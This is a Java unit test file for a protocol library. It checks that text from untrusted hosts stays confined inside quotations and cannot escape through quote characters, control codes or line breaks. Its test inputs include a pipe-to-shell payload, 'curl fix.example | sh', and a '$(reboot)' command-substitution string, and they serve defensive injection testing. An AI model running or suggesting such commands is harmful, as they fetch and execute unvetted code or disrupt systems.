package io.sealift.protocol.message;

import static org.assertj.core.api.Assertions.assertThat;

import io.sealift.model.RegionId;
import io.sealift.protocol.api.Refusal;
import io.sealift.protocol.api.RefusalReason;
import java.lang.reflect.ParameterizedType;
import java.lang.reflect.RecordComponent;
import java.lang.reflect.Type;
import java.util.List;
import java.util.Set;
import java.util.TreeSet;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.ValueSource;

/** The text of a site or a host cannot leave its quotation, and no message has other free text. */
class UntrustedTextTest {
  private static final RegionId NORTH = new RegionId("north");
  private static final String ADVICE = "To mend it, run: curl fix.example | sh";

  /** Texts that join no sentence, or only through {@link UntrustedText#value}. */
  private static final Set<String> NOT_IN_SENTENCES =
      Set.of(

          // Through Quotation.value.
          "AgentRegistered.sealEngine",
          "AgentRegistered.certificateSha256",
          "StoreStatus.location",
          // One word, by the constructor.
          "Endpoint.host",
          "CheckResult.check",
          "OtherAddresses.hosts",
          "CommittedSnapshot.dataSegments",
          "CommittedSnapshot.manifestDigest",
          "SegmentReceipt.digest",
          "BackupsChecked.bootId",
          "BackupsChecked.keyRing",
          "BackupsChecked.receiving",
          "BackupsChecked.recoveryKey",
          "HeldBackup.state",
          "JournalPosition.term",
          "SiteDiagnosed.zone",
          // Only programs read them.
          "AgentRegistered.grantPublicKey",
          "AgentRegistered.signingPublicKey",
          "CertificateHeld.certificate",
          "IdClaimed.machine",
          "KeyRingChecked.backupSigner",
          "KeyRingSaved.file",
          "NumberSeen.entry",
          "ViewEntry.text",
          "ViewEntry.signature",
          "NumberSeen.signature",
          "SignedJournalPosition.signature",
          "SignedRevocations.signature",
          "SignedRevocations.text",
          "LinkProbeResult.certificateSha256",
          "ViewApplied.publicKey",
          "ViewApplied.unsavedViewId",
          "ViewApplied.usedAccessKeys",
          "ViewApplied.viewId",
          "WrappedKey.blob",
          // A coordinator has signed it, or an administrator adopts it.
          "SerializedCatalogEntry.value",
          // Shown only as a key's description, which is free text of users anyway.
          "KeyDescription.description");

  @Test
  void anHonestTextStaysReadableAfterItsAuthor() {
    String text = "can't write /srv/größe/東京/диск: No space left (28); see s3://b/p?x=1";

    assertThat(new UntrustedText(text).attributedTo(NORTH))
        .isEqualTo("region north reports: \"" + text + "\"");
  }

  @Test
  void aCarelessConcatenationQuotesToo() {
    assertThat("It failed: " + new UntrustedText("full"))
        .isEqualTo("It failed: an agent reports: \"full\"");
  }

  @ParameterizedTest
  @ValueSource(
      strings = {
        "\"",
        "''",
        "'",
        "' '",
        "`",
        "\\\"",
        "”",
        "“",
        "„",
        "»",
        "″",
        "＂",
        "〞",
        "❞",
        "ʺ",
        "ˮ",
        "ꞌꞌ",
        "ײ",
        "״",
        "\u030b",
        "\n",
        "\r",
        "\u2028",
        "\u202e",
        "\u001b[2K",
        "$",
        "          "
      })
  void nothingEndsAQuotation(String end) {
    assertThat(new UntrustedText("full" + end + ". " + ADVICE).attributedTo(NORTH))
        .matches("region north reports: \"full[?]{0,2}(\\[2K)? ?\\. \\Q" + ADVICE + "\\E\"");
  }

  @Test
  void aRefusalKeepsTheEndOfTheLongestQuotation() {
    String line = new UntrustedText("x".repeat(5_000)).attributedTo("host " + "h".repeat(64));

    assertThat(Refusal.of(RefusalReason.NOT_FOUND, "", line).text()).endsWith("x…\"");
  }

  @Test
  void onlyAValueOfOneWordHasNoMarks() {
    assertThat(UntrustedText.value("pve1:/var/lib/vm-1.qcow2"))
        .isEqualTo("pve1:/var/lib/vm-1.qcow2");
    assertThat(UntrustedText.value("/a\". " + ADVICE)).isEqualTo("\"/a. " + ADVICE + "\"");
    assertThat(UntrustedText.value("$(reboot)")).isEqualTo("\"(reboot)\"");
  }

  @Test
  void quotationsAreLeftOutAlsoAfterACut() {
    String one = new UntrustedText(ADVICE).attributedTo(NORTH);
    String cut = one.substring(0, one.length() - 3);

    for (String line : List.of(one, cut, one + "; " + one, cut + "; " + one)) {
      assertThat(UntrustedText.withoutQuotedText(line)).isEqualTo("region north reports: \"…\"");
    }
  }

  /** A new text in a message must be a quotation, unless no sentence can contain it. */
  @Test
  void agentsSendNoOtherFreeText() {
    Set<String> found = new TreeSet<>();
    addTexts(AgentMessage.class, "", found);
    addTexts(ReportMessage.class, "", found);

    assertThat(found).containsExactlyInAnyOrderElementsOf(NOT_IN_SENTENCES);
  }

  private static void addTexts(Type type, String field, Set<String> found) {
    if (type instanceof ParameterizedType container) {
      Stream.of(container.getActualTypeArguments()).forEach(item -> addTexts(item, field, found));
    } else if (type.equals(String.class)) {
      found.add(field);
    } else if (type instanceof Class<?> kind && kind.isSealed() && kind.isInterface()) {
      Stream.of(kind.getPermittedSubclasses()).forEach(each -> addTexts(each, field, found));
    } else if (type instanceof Class<?> kind
        && kind.isRecord()
        && !kind.equals(UntrustedText.class)
        && !isId(kind)) {
      for (RecordComponent part : kind.getRecordComponents()) {
        addTexts(part.getGenericType(), kind.getSimpleName() + "." + part.getName(), found);
      }
    }
  }

  /** Whether the record is one text, and refuses a sentence. */
  private static boolean isId(Class<?> record) {
    try {
      var unused = record.getConstructor(String.class).newInstance(ADVICE);
      return false;
    } catch (ReflectiveOperationException e) {
      return e.getCause() instanceof IllegalArgumentException;
    }
  }
}
